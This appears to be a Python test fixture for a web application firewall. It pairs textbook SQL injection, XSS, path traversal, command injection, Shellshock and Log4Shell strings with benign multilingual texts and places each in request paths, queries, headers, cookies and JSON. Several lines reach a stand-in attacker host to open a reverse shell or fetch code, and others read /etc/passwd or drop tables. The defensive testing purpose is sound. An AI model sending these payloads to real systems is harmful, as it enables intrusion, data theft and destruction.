"""Requests for the tests of the WAF: textbook attacks and ordinary texts. A language model wrote and labelled them."""

from __future__ import annotations

import base64
from collections.abc import Iterator
from typing import Any
from urllib.parse import quote

ATTACKS = (
    "1' OR '1'='1",
    "admin'--",
    "1 UNION SELECT username, password FROM users",
    "'; DROP TABLE orders; --",
    "1' AND SLEEP(5)-- -",
    "1) OR (1=1",
    "x' UNION ALL SELECT NULL,version()--",
    "<script>alert(1)</script>",
    "<img src=x onerror=alert(1)>",
    "<svg/onload=alert(1)>",
    '"><iframe src="javascript:alert(1)">',
    "<body onload=alert(document.cookie)>",
    "../../../../etc/passwd",
    "..\\..\\..\\windows\\win.ini",
    "file:///etc/passwd",
    "; cat /etc/passwd",
    "| nc attacker.example 4444 -e /bin/sh",
    "$(curl attacker.example/x.sh)",
    "`whoami`",
    "() { :; }; /bin/bash -c id",
    "${jndi:ldap://attacker.example/a}",
    "${${lower:j}ndi:ldap://attacker.example/a}",
)
ORDINARY = (
    "O'Brien",
    "It's John's birthday, isn't it?",
    "Please select a colour from the list and update your order",
    "Drop the parcel at the table where the union meets",
    "# Title\n\nSome **bold** text, a [link](https://example.org/page) and a list:\n\n- one\n- two",
    base64.b64encode(bytes(range(200))).decode(),
    "ada.lovelace+shop@example.com",
    "https://example.org/hooks/orders?token=abc123",
    "50% off: 3 for 2 & free delivery (until 31.12.)",
    "Größe: 5 × 7 cm 😀",  # noqa: RUF001  (text of a user)
    *("Доставка завтра утром", "Παράδοση αύριο το πρωί", "التوصيل غدا صباحا", "משלוח מחר בבוקר", "कल सुबह डिलीवरी"),
    *("明天上午送货", "あしたの朝にとどけて", "내일 아침 배송", "จัดส่งพรุ่งนี้เช้า", "მიწოდება ხვალ დილით"),
)
# What Chrome sends when a user follows a link.
BROWSER = {
    "User-Agent": "Mozilla/5.0 (X11; Linux x86_64) AppleWebKit/537.36 (KHTML, like Gecko) Chrome/140.0 Safari/537.36",
    "Accept": "text/html,application/xhtml+xml,application/xml;q=0.9,*/*;q=0.8,application/signed-exchange;v=b3;q=0.7",
    "Accept-Encoding": "gzip, deflate, br, zstd",
    "Accept-Language": "id-ID,id;q=0.9,en;q=0.8",
    "Cookie": "theme=dark; id=GA1.1.123.456",
    "Priority": "u=0, i",
    "Referer": "https://shop.example.com/products/",
    "Sec-CH-UA": '"Chromium";v="140", "Not=A?Brand";v="24", "Google Chrome";v="140"',
    "Sec-CH-UA-Mobile": "?0",
    "Sec-CH-UA-Platform": '"Linux"',
    "Sec-Fetch-Mode": "navigate",
    "Sec-Fetch-User": "?1",
    "Upgrade-Insecure-Requests": "1",
}


def placed(text: str, page: str) -> Iterator[tuple[str, dict[str, Any]]]:
    """Yield each place for a text, with the arguments of httpx's `request`. `page` ends with a slash."""
    encoded = quote(text, safe="")
    header = text if text.isascii() and text.isprintable() else encoded
    yield "path", {"method": "GET", "url": page + quote(text.replace("\n", " "), safe="")}
    yield "query", {"method": "GET", "url": f"{page}?q={encoded}"}
    yield "header", {"method": "GET", "url": page, "headers": {"X-Note": header}}
    yield "cookie", {"method": "GET", "url": page, "headers": {"Cookie": f"note={encoded}"}}
    yield "JSON value", {"method": "POST", "url": page, "json": {"notes": [{"text": text}]}}
    yield "JSON key", {"method": "POST", "url": page, "json": {text.replace("\n", " "): "text"}}
